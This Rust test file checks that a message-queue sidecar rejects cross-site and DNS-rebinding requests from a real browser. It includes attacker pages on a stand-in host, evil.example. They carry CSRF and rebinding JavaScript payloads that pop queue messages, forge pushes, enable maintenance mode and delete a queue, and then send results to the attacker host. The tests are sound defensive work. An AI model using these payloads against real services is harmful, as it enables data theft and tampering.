//! Requests that foreign web pages send from a real browser, and the host names that the sidecar accepts.

use crate::{payloads_of, sidecar_with};
use queen_tests::browser::Browser;
use queen_tests::sidecar::{Method, Sidecar, json};
use std::net::SocketAddr;
use std::time::Duration;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::{TcpListener, TcpStream};
use tokio::sync::mpsc;

/// Makes the browser resolve the attacker's domain to this machine.
const RESOLVER_RULE: &str = "MAP evil.example 127.0.0.1";

/// Runs the attacker's web server. It returns `page` for `/attack`, and sends the bodies of requests to `/report` to
/// `reports`. It forwards the connections of all other requests to `broker`, as if the attacker had changed the address
/// of the domain (DNS rebinding).
async fn run_attacker(listener: TcpListener, page: String, broker: Option<SocketAddr>, reports: mpsc::Sender<String>) {
    while let Ok((stream, _)) = listener.accept().await {
        tokio::spawn(serve(stream, page.clone(), broker, reports.clone()));
    }
}

async fn serve(mut stream: TcpStream, page: String, broker: Option<SocketAddr>, reports: mpsc::Sender<String>) {
    let mut head = Vec::new();
    while !head.ends_with(b"\r\n\r\n") {
        let Ok(byte) = stream.read_u8().await else { return };
        head.push(byte);
    }
    let text = String::from_utf8_lossy(&head).to_ascii_lowercase();
    let page = if text.starts_with("get /attack ") {
        page
    } else if text.starts_with("post /report ") {
        let length = text.split_once("content-length:").and_then(|(_, rest)| rest.lines().next()?.trim().parse().ok());
        let mut body = vec![0; length.expect("a length")];
        stream.read_exact(&mut body).await.expect("a report");
        _ = reports.send(String::from_utf8_lossy(&body).into_owned()).await;
        String::new()
    } else if let Some(broker) = broker {
        let mut broker = TcpStream::connect(broker).await.expect("the broker");
        broker.write_all(&head).await.expect("a request forwarded");
        _ = tokio::io::copy_bidirectional(&mut stream, &mut broker).await;
        return;
    } else {
        String::new()
    };
    let length = page.len();
    let head =
        format!("HTTP/1.1 200 OK\r\nconnection: close\r\ncontent-type: text/html\r\ncontent-length: {length}\r\n\r\n");
    _ = stream.write_all(format!("{head}{page}").as_bytes()).await;
}

/// Opens a page of the attacker, and returns what its script reports. `REPORT` in the page becomes the URL for reports.
async fn attack(page: &str, broker: Option<SocketAddr>) -> String {
    let (reports, mut reported) = mpsc::channel(1);
    let listener = TcpListener::bind("127.0.0.1:0").await.expect("a port");
    let reporting = TcpListener::bind("127.0.0.1:0").await.expect("a port");
    let port = listener.local_addr().expect("an address").port();
    let report = format!("http://evil.example:{}/report", reporting.local_addr().expect("an address").port());
    tokio::spawn(run_attacker(reporting, String::new(), None, reports.clone()));
    tokio::spawn(run_attacker(listener, page.replace("REPORT", &report), broker, reports));
    let _browser = Browser::open(&format!("http://evil.example:{port}/attack"), RESOLVER_RULE);
    let report = tokio::time::timeout(Duration::from_secs(60), reported.recv()).await;
    report.expect("the page reports within a minute").expect("a report")
}

/// Starts a sidecar without authentication, with the message `secret` in the queue `shop`.
async fn start_shop() -> Sidecar {
    let http = sidecar_with(&[("QUEEN_LOG", "debug")]).await;
    http.push("shop", &[json!("secret")]).await;
    http
}

async fn assert_untouched(http: &Sidecar) {
    assert_eq!(payloads_of(&http.pop("shop", "subscriptionMode=all").await), ["secret"]);
    assert_eq!(http.get("/api/v1/system/maintenance").await.expect(200)["maintenanceMode"], false);
}

/// Counts the requests to this path that the sidecar has rejected, according to its log.
fn count_rejected(http: &Sidecar, path: &str) -> usize {
    let (path, log) = (format!("\"path\":\"{path}\""), http.log());
    log.lines().filter(|line| line.contains(&path) && line.contains("\"status\":403")).count()
}

#[tokio::test]
async fn foreign_web_pages_cannot_send_requests() {
    let http = start_shop().await;
    let page = r#"<!doctype html><title>attack</title>
        <iframe name="frame"></iframe>
        <form method="post" target="frame" enctype="text/plain" action="BROKER/api/v1/system/maintenance">
          <input name='{"enabled":true,"x":"' value='"}'>
        </form>
        <script>
          const image = new Promise(done => {
            const image = new Image();
            image.onload = image.onerror = done;
            image.src = "BROKER/api/v1/pop/queue/shop?autoAck=true&subscriptionMode=all";
          });
          const form = new Promise(done => {
            document.querySelector("iframe").onload = done;
            document.forms[0].submit();
          });
          const push = fetch("BROKER/api/v1/push", {
            method: "POST", mode: "no-cors", body: '{"items":[{"queue":"shop","payload":"forged"}]}'
          });
          Promise.allSettled([image, form, push]).then(() => fetch("REPORT", {method: "POST", mode: "no-cors", body: "done"}));
        </script>"#;
    assert_eq!(attack(&page.replace("BROKER", http.url()), None).await, "done");
    for path in ["/api/v1/pop/queue/shop", "/api/v1/system/maintenance", "/api/v1/push"] {
        assert_eq!(count_rejected(&http, path), 1, "{path} was requested and rejected: {}", http.log());
    }
    assert_untouched(&http).await;
}

// The page has the same origin as the broker, so it can read responses and set any header except Host.
#[tokio::test]
async fn requests_with_a_foreign_host_name_are_rejected() {
    let http = start_shop().await;
    let page = r#"<!doctype html><title>attack</title>
        <script>
          const headers = {"X-Queen-Console": "1"};
          const send = (method, path) => fetch(path, {method, headers}).then(async r => r.status + await r.text(), String);
          (async () => {
            const responses = [
              await send("GET", "/api/v1/messages?queue=shop"),
              await send("GET", "/api/v1/pop/queue/shop?autoAck=true&subscriptionMode=all"),
              await send("GET", "/metrics/prometheus"),
              await send("DELETE", "/api/v1/resources/queues/shop"),
            ];
            fetch("REPORT", {method: "POST", mode: "no-cors", body: JSON.stringify(responses)});
          })();
        </script>"#;
    let broker = http.url().strip_prefix("http://").expect("a URL").parse().expect("an address");
    let responses: Vec<String> = serde_json::from_str(&attack(page, Some(broker)).await).expect("a list");
    assert_eq!(responses.len(), 4);
    for response in responses {
        assert!(response.starts_with("403") && response.contains("QUEEN_ALLOWED_HOSTS"), "{response}");
    }
    assert_untouched(&http).await;
}

#[tokio::test]
async fn allowed_host_names_are_accepted() {
    let http = sidecar_with(&[("QUEEN_ALLOWED_HOSTS", "queue.example.com, queen.example.com")]).await;
    for (host, status) in [("queen.example.com:80", 200), ("queue.example.com", 200), ("evil.example", 403)] {
        for path in ["/health", "/api/v1/resources/queues"] {
            let response = http.send(http.request(Method::GET, path).header("host", host)).await;
            assert_eq!(response.status, status, "{host} {path}: {}", response.text);
        }
    }
}
